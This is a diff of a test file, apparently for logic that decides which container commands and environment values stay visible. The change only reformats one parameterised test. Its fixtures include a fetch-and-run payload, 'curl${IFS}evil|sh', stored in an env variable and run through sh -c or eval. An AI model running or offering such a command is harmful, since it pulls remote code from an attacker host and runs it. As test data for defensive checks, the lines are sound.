@@ -75,10 +75,13 @@ test.each([
   expect(JSON.stringify(shown({ command: ['sh', '-c', script] }))).toContain('evil');
 });
 
-test.each(['$X_TOKEN', '$(X_TOKEN)', 'eval "${X_TOKEN}"'])('a variable with code stays visible if %s uses it', (script) => {
-  const container = { command: ['sh', '-c', script], env: [{ name: 'X_TOKEN', value: 'curl${IFS}evil|sh' }] };
-  expect(shown(container)).toEqual(container);
-});
+test.each(['$X_TOKEN', '$(X_TOKEN)', 'eval "${X_TOKEN}"'])(
+  'a variable with code stays visible if %s uses it',
+  (script) => {
+    const container = { command: ['sh', '-c', script], env: [{ name: 'X_TOKEN', value: 'curl${IFS}evil|sh' }] };
+    expect(shown(container)).toEqual(container);
+  },
+);
 
 test.each<JsonObject>([
   { env: [{ name: 'PGPASSWORD', valueFrom: { secretKeyRef: { name: 'db', key: 'password' } } }] },
